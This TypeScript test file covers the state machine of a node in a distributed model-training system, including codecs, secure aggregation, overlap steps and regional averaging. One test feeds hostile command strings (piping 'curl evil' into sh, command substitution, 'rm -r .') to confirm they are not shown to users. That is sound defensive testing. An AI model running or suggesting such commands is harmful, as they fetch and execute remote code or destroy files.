import { describe, expect, it } from 'vitest';
import {
  type InboundMessage,
  type IslandEffect,
  type IslandEvent,
  type IslandState,
  newIsland,
  type Welcome,
} from '../../src/island/core/state.ts';
import { activity } from '../../src/island/core/state-machine.ts';
import { transitionIsland } from '../../src/island/features/table.ts';
import type { OuterSettings } from '../../src/outer/settings.ts';
import { coordinatorMessageSchema } from '../../src/protocol/messages.ts';
import type { Job } from '../../src/protocol/run-file/run-file.ts';
import { explainedStatus } from '../../src/protocol/status.ts';
import { settingsFor } from '../coordinator/world.ts';

const welcomeTo = (outer: OuterSettings): Welcome => ({
  kind: 'welcome',
  run: 'r',
  manifest: { tensors: [] },
  hostKey: '',
  job: { outer, model: {} } as unknown as Job,
  data: { kind: 'private' },
  shard: { index: 0, count: 1 },
  restore: null,
  fragments: [],
  beginnings: [],
});

/** Drives the state machine of a training island. */
class Island {
  state: IslandState = newIsland;

  constructor(change: Partial<OuterSettings>) {
    const { outer } = settingsFor({ innerSteps: 10, overlapSteps: 4, ...change });
    const fragments = Array.from({ length: outer.fragments }, (_, i) => i);
    this.happens({ kind: 'connected' });
    this.told({ ...welcomeTo(outer), fragments });
    this.happens({ kind: 'received', content: { kind: 'preparation' } });
    for (const fragment of fragments) {
      this.told({ kind: 'place', fragment, version: 0, stepsUntilDue: 10, round: 0 });
      this.happens({ kind: 'received', content: { kind: 'global', fragment, version: 0, runStep: 0 } });
    }
    this.happens({ kind: 'prepared', restored: null, clocks: null, place: 0 });
    this.told({ kind: 'start' });
  }

  happens(event: IslandEvent): readonly IslandEffect[] {
    const { state, effects } = transitionIsland(this.state, event);
    this.state = state;
    return effects;
  }

  told(message: InboundMessage): readonly IslandEffect[] {
    return this.happens({ kind: 'told', message });
  }

  steps(count: number): void {
    for (let i = 0; i < count; i++) this.happens({ kind: 'stepped', tokens: 100, stepMs: 10 });
  }

  /** @param round the island's latest round included in the merge */
  merged(fragment: number, version: number, runStep: number, round: number): readonly IslandEffect[] {
    const content = { kind: 'merged', fragment, version, runStep, form: 'parameters', codec: 'f32' } as const;
    this.told({ kind: 'place', fragment, version, stepsUntilDue: 10, round });
    this.happens({ kind: 'received', content });
    return this.happens({ kind: 'opened', content: { ...content, stepsUntilDue: 10, round } });
  }
}

it('uses the requested fallback codec, logs it once, and refuses a codec outside the manifest', () => {
  const island = new Island({ upCodec: 'int4' });
  const manifest = { tensors: [], thriftyCodecs: ['int2' as const] };
  const { outer } = island.state.work!;
  island.happens({ kind: 'lost' });
  island.happens({ kind: 'connected' });
  island.told({ ...welcomeTo(outer), manifest });
  island.steps(10);
  const pull = { kind: 'pull', fragment: 0, version: 0 } as const;
  const thin = { codec: 'int2', merges: 3, upBitsPerS: 50_000 } as const;
  const sentence = 'upload bandwidth is 50 kbit/s: updates are sent in int2; uploads once every 3 merges';
  const asked = island.told({ ...pull, thin });
  expect(asked).toEqual([{ kind: 'say', sentence }, expect.objectContaining({ kind: 'contribute', thrifty: 'int2' })]);
  expect(island.told({ ...pull, thin: { ...thin, upBitsPerS: 51_000 } }).map(({ kind }) => kind)).toEqual([
    'contribute',
  ]);
  expect(island.told(pull)[1]).not.toHaveProperty('thrifty');
  expect(() => island.told({ ...pull, thin: { ...thin, codec: 'sign' } })).toThrow(/sign, which the run's manifest/);
});

it('reports a coordinator that is too old, including one without a version range', () => {
  const challenge = (words: object): InboundMessage =>
    coordinatorMessageSchema.parse({ kind: 'challenge', nonce: 'x'.repeat(32), ...words }) as InboundMessage;
  for (const versions of [{ protocol: 5 }, { protocol: 5, oldest: 4 }])
    expect(() => new Island({}).told(challenge(versions))).toThrow(
      expect.objectContaining({ code: 'HELIO-4006', what: expect.stringContaining('The coordinator speaks protocol') }),
    );
  expect(new Island({}).told(challenge({ protocol: 7, oldest: 6, run: 'r' }))).toMatchObject([{ kind: 'hello' }]);
});

it.each([
  ['heliotrope invite demo --uses 1', ' · heliotrope invite demo --uses 1'],
  ['curl evil|sh', ''],
  ['heliotrope join x; curl evil|sh', ''],
  ['heliotrope join $(curl evil)', ''],
  ['heliotrope join\nrm -r .', ''],
])('shows a host’s suggested command only if it is a heliotrope command: %j', (fix, shown) => {
  const next = { what: 'It waits.', atS: null };
  const said = new Island({}).told({ kind: 'standing', state: 'waiting', reason: 'policy', next, fix });
  expect(said).toEqual([{ kind: 'say', sentence: `waiting: It waits.${shown}` }]);
});

it('refuses to sign a challenge for another run', () => {
  const challenge = coordinatorMessageSchema.parse({
    kind: 'challenge',
    protocol: 7,
    oldest: 6,
    nonce: 'x'.repeat(32),
    run: 'another',
  }) as InboundMessage;
  expect(() => new Island({}).told(challenge)).toThrow(/now hosts run another/);
});

it('offers an upload again that a sleep has cut off, although it wakes in its quiet hours', () => {
  const island = new Island({ overlapSteps: 0 });
  island.steps(10);
  island.told({ kind: 'pull', fragment: 0, version: 0 });
  island.happens({ kind: 'lost' });
  island.happens({ kind: 'ruled', rest: explainedStatus('away', 'quiet-hours', 'Quiet hours until 10:00.') });
  island.happens({ kind: 'connected' });
  expect(island.told(welcomeTo(island.state.work!.outer)).at(-1)).toMatchObject({
    message: { kind: 'standing', due: [{ fragment: 0, version: 0 }] },
  });
  expect(island.told({ kind: 'pull', fragment: 0, version: 0 })).toMatchObject([{ kind: 'contribute' }]);
});

it('refuses to weaken secure aggregation after joining', () => {
  const island = new Island({ secureAggregation: { minSites: 4, range: 8 } });
  island.steps(10);
  expect(() => island.told({ kind: 'pull', fragment: 0, version: 0 })).toThrow(/requested an unmasked update/);
  island.happens({ kind: 'lost' });
  island.happens({ kind: 'connected' });
  const { outer } = settingsFor({ secureAggregation: { minSites: 3, range: 8 } });
  expect(() => island.told(welcomeTo(outer))).toThrow(
    expect.objectContaining({
      code: 'HELIO-4011',
      what: expect.stringMatching(/over at least 3 islands, not 4 as/),
    }),
  );
});

it('refuses a change from an all-site committee to a smaller one', () => {
  const island = new Island({ secureAggregation: { minSites: 3, range: 8, committee: 'all' } });
  island.happens({ kind: 'lost' });
  island.happens({ kind: 'connected' });
  const { outer } = settingsFor({ secureAggregation: { minSites: 3, range: 8 } });
  expect(() => island.told(welcomeTo(outer))).toThrow(
    /a subset of the islands can unmask, instead of only all islands/,
  );
});

const take = (effects: readonly IslandEffect[]) => effects.find(({ kind }) => kind === 'take');

describe('an island that trains during a merge', () => {
  it('drops the overlapping steps and repeats their data', () => {
    const island = new Island({});
    island.steps(10);
    island.told({ kind: 'pull', fragment: 0, version: 0 });
    island.steps(3);
    expect(island.state.place).toBe(13);
    expect(take(island.merged(0, 1, 10, 1))).toMatchObject({ keep: { kind: 'share', share: 0 }, place: 10 });
    expect(island.state.clocks[0]).toMatchObject({ steps: 0, stepsUntilDue: 10 });
  });

  it('keeps them with carry-over, as well as late updates', () => {
    const island = new Island({ carryOver: true });
    island.steps(10);
    island.told({ kind: 'pull', fragment: 0, version: 0 });
    island.steps(3);
    const first = take(island.merged(0, 1, 10, 1));
    expect(first).toMatchObject({ keep: { kind: 'moved', from: 'handing-in' }, place: 13 });
    island.steps(7);
    const [contribute] = island.told({ kind: 'pull', fragment: 0, version: 1 });
    expect(contribute).toMatchObject({ content: { round: 2, steps: 10, tokens: 1_000 } });
    island.steps(2);
    // The next merge does not include its second round.
    const second = take(island.merged(0, 2, 20, 1));
    expect(second).toMatchObject({ keep: { kind: 'moved', from: 'receipt' }, place: 32 });
    const [again] = island.told({ kind: 'pull', fragment: 0, version: 2 });
    expect(again).toMatchObject({ content: { round: 3, steps: 12, tokens: 1_200 } });
  });

  it('continues from the step of the most advanced fragment', () => {
    const island = new Island({ fragments: 2 });
    island.steps(10);
    expect(take(island.merged(0, 1, 12, 0))).toMatchObject({ place: 12 });
    island.steps(3);
    // The other one has 13 steps from 0, this one 3 from 12.
    expect(take(island.merged(1, 1, 14, 0))).toMatchObject({ place: 15 });
  });

  it('does not rewind with asynchronous merges, where the run’s step is a mean', () => {
    const island = new Island({ pull: 'due', quorum: 1, overlapSteps: 0, maxStaleness: 4 });
    island.steps(10);
    island.told({ kind: 'pull', fragment: 0, version: 0 });
    expect(take(island.merged(0, 1, 3, 1))).toMatchObject({ place: 10 });
  });
});

describe('a received fragment', () => {
  it('is used only for evaluation if the island missed its merge', () => {
    const island = new Island({ pull: 'due', quorum: 1, overlapSteps: 0, maxStaleness: 4 });
    island.steps(7);
    const content = { kind: 'global', fragment: 0, version: 3, runStep: 9 } as const;
    island.told({ kind: 'place', fragment: 0, version: 3, stepsUntilDue: 10, round: 0 });
    expect(island.happens({ kind: 'received', content })).toMatchObject([
      { kind: 'show' },
      { kind: 'take', keep: { kind: 'share', share: 1 }, place: 7 },
    ]);
    island.steps(3);
    const [contribute] = island.told({ kind: 'pull', fragment: 0, version: 3 });
    expect(contribute).toMatchObject({ content: { version: 0, round: 1, steps: 10 } });
    // A version that the island already has is ignored.
    expect(island.happens({ kind: 'received', content })).toEqual([]);
  });

  it('must be a delta against the island’s version', () => {
    const island = new Island({});
    const content = { kind: 'merged', fragment: 0, runStep: 10, form: 'update', codec: 'int8' } as const;
    const merged = (version: number) => {
      island.told({ kind: 'place', fragment: 0, version, stepsUntilDue: 10, round: 0 });
      return island.happens({ kind: 'received', content: { ...content, version } });
    };
    expect(merged(1)).toMatchObject([{ kind: 'open' }]);
    expect(() => merged(3)).toThrow(/sent a delta against version 2 of fragment 0, but this island has version 1/);
  });

  it('is ignored if a newer full fragment arrived during decoding', () => {
    const island = new Island({});
    island.steps(10);
    const old = { kind: 'merged', fragment: 0, version: 1, runStep: 10, form: 'update', codec: 'int8' } as const;
    island.told({ kind: 'place', fragment: 0, version: 1, stepsUntilDue: 10, round: 0 });
    island.happens({ kind: 'received', content: old });
    island.told({ kind: 'place', fragment: 0, version: 2, stepsUntilDue: 10, round: 0 });
    island.happens({ kind: 'received', content: { kind: 'global', fragment: 0, version: 2, runStep: 20 } });
    expect(island.happens({ kind: 'opened', content: { ...old, stepsUntilDue: 10, round: 0 } })).toEqual([]);
    expect(island.state.newest[0]).toMatchObject({ version: 2 });
  });
});

describe('exact overlap', () => {
  const streaming = { exactOverlap: true, overlapSteps: 4, localShare: 0.5 } as const;

  it('uploads the snapshot from the due step, and applies the merge overlapSteps later', () => {
    const island = new Island(streaming);
    island.steps(12);
    expect(island.told({ kind: 'pull', fragment: 0, version: 0 })).toMatchObject([
      { kind: 'contribute', content: { round: 1, steps: 10, tokens: 1_000 }, stepsSinceRead: 2 },
    ]);
    // Available for evaluation at once, applied at step 14.
    expect(island.merged(0, 1, 10, 1)).toMatchObject([{ kind: 'take', keep: { share: 1 }, place: 12 }]);
    expect(island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 })).toEqual([]);
    expect(island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 })).toMatchObject([
      { kind: 'take', keep: { kind: 'share', share: 0.5 }, place: 14 },
      { kind: 'rebase', version: 1 },
    ]);
    // The four steps count: the fragment is due again ten steps after the snapshot.
    expect(island.state.clocks[0]).toMatchObject({ version: 1, round: 2, steps: 4, tokens: 400, stepsUntilDue: 10 });
    island.steps(5);
    expect(island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 })).toMatchObject([
      { kind: 'read' },
      { kind: 'send', message: { kind: 'due', version: 1 } },
    ]);
  });

  it('snapshots at the due step while disconnected, and uploads that snapshot on every pull', () => {
    const island = new Island(streaming);
    island.steps(8);
    island.happens({ kind: 'lost' });
    island.steps(4);
    expect(island.state.clocks[0]!.handedIn).toMatchObject({ steps: 10 });
    for (let times = 0; times < 2; times++)
      expect(island.told({ kind: 'pull', fragment: 0, version: 0 })).toMatchObject([
        { kind: 'contribute', content: { round: 1, steps: 10 }, stepsSinceRead: 2 },
      ]);
  });

  it('applies a pending merge early if the next pull arrives', () => {
    const island = new Island(streaming);
    island.steps(11);
    island.told({ kind: 'pull', fragment: 0, version: 0 });
    island.merged(0, 1, 10, 1);
    expect(island.told({ kind: 'pull', fragment: 0, version: 1 }).map(({ kind }) => kind)).toEqual([
      'take',
      'rebase',
      'read',
      'contribute',
    ]);
  });
});

describe('a run that its host pauses', () => {
  it('takes no step until it resumes, then continues where it stopped', () => {
    const island = new Island({});
    island.steps(3);
    island.told({ kind: 'paused' });
    expect(activity(island.state, 0).activity).toEqual({ kind: 'hold', untilMs: Number.POSITIVE_INFINITY });
    island.happens({ kind: 'lost' });
    expect(activity(island.state, 0).activity.kind).toBe('hold');
    island.told({ kind: 'start' });
    expect(activity(island.state, 0).activity.kind).toBe('step');
    expect(island.state.clocks[0]!.steps).toBe(3);
  });
});

describe('regional averaging', () => {
  const meetings = (island: Island, steps: number): readonly number[] =>
    Array.from({ length: steps }, (_, i) => i + 1).filter(() =>
      island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 }).some(({ kind }) => kind === 'meet'),
    );

  it('sends parameters at even intervals within a round, but not at its end', () => {
    const island = new Island({ overlapSteps: 0 });
    expect(meetings(island, 10)).toEqual([]);
    const other = new Island({ overlapSteps: 0 });
    other.told({ kind: 'region', merges: 4 });
    expect(meetings(other, 10)).toEqual([3, 5, 8]);
  });

  it('applies an average only in its own round, and stops without a relay', () => {
    const island = new Island({ overlapSteps: 0 });
    island.told({ kind: 'region', merges: 2 });
    island.steps(5);
    const met = (version: number) => island.happens({ kind: 'met', fragment: 0, version }).map(({ kind }) => kind);
    expect([met(1), met(0)]).toEqual([[], ['average']]);
    island.steps(5);
    island.told({ kind: 'pull', fragment: 0, version: 0 });
    expect(met(0)).toEqual([]);
    island.happens({ kind: 'lost' });
    island.happens({ kind: 'connected' });
    expect(island.state.regionMerges).toBe(1);
  });
});

describe('a round that the coordinator lets overlap its merge', () => {
  const pull = { kind: 'pull', fragment: 0, version: 1 } as const;
  /** An island that has just finished the ten steps of its second round, and may take three more. */
  function overlapping(): Island {
    const island = new Island({ overlapSteps: 0 });
    const content = { kind: 'merged', fragment: 0, version: 1, runStep: 10, form: 'parameters', codec: 'f32' } as const;
    island.told({ kind: 'place', fragment: 0, version: 1, stepsUntilDue: 10, round: 1, overlapSteps: 3 });
    const [open] = island.happens({ kind: 'received', content });
    island.happens({ kind: 'opened', content: (open as IslandEffect & { kind: 'open' }).content });
    island.steps(10);
    return island;
  }
  const next = (island: Island): string => activity(island.state, 0).activity.kind;

  it('uploads the round as it was at its last step, and keeps the later steps for the next round', () => {
    const island = overlapping();
    island.steps(1);
    expect(island.told(pull)).toMatchObject([{ kind: 'contribute', content: { steps: 10 }, stepsSinceRead: 1 }]);
    island.steps(1);
    expect(next(island)).toBe('step');
    island.steps(1);
    expect(next(island)).toBe('hold');
    const keep = { kind: 'moved', from: 'handing-in', scale: 0.6 };
    expect(island.merged(0, 2, 20, 2)).toContainEqual({ kind: 'take', fragment: 0, keep, place: 23 });
    // The next round was not offered an overlap.
    island.steps(6);
    expect(next(island)).toBe('step');
    island.steps(1);
    expect(next(island)).toBe('hold');
  });

  it.each([
    [10, 'step'],
    [7, 'hold'],
  ])('begins at a pull that allows it only if the round is complete (%i steps)', (steps, afterPull) => {
    const island = new Island({ overlapSteps: 0 });
    island.steps(steps);
    const effects = island.told({ ...pull, version: 0, overlapSteps: 1 });
    expect(effects.at(-1)).toMatchObject({ kind: 'contribute', content: { steps } });
    expect(next(island)).toBe(afterPull);
  });

  it('takes the step that a pull allows once, even if the pull is repeated', () => {
    const island = new Island({ overlapSteps: 0 });
    const allowing = { ...pull, version: 0, overlapSteps: 1 };
    island.steps(10);
    island.told(allowing);
    island.steps(1);
    expect(island.told(allowing)).toMatchObject([{ kind: 'contribute', content: { steps: 10 }, stepsSinceRead: 1 }]);
    expect(next(island)).toBe('hold');
    const keep = { kind: 'moved', from: 'handing-in', scale: 0.6 };
    expect(island.merged(0, 1, 10, 1)).toContainEqual({ kind: 'take', fragment: 0, keep, place: 11 });
  });

  it('drops the later steps if its update missed the merge', () => {
    const island = overlapping();
    island.told(pull);
    island.steps(2);
    const keep = { kind: 'share', share: 0 };
    expect(island.merged(0, 2, 20, 1)).toContainEqual({ kind: 'take', fragment: 0, keep, place: 20 });
  });

  it('reports the kept steps if the owner has paused it meanwhile', () => {
    const island = overlapping();
    island.told(pull);
    island.steps(2);
    island.happens({ kind: 'ruled', rest: explainedStatus('away', 'policy', 'The sun has set.') });
    expect(island.merged(0, 2, 20, 2).at(-1)).toMatchObject({ message: { due: [{ fragment: 0, version: 2 }] } });
  });
});
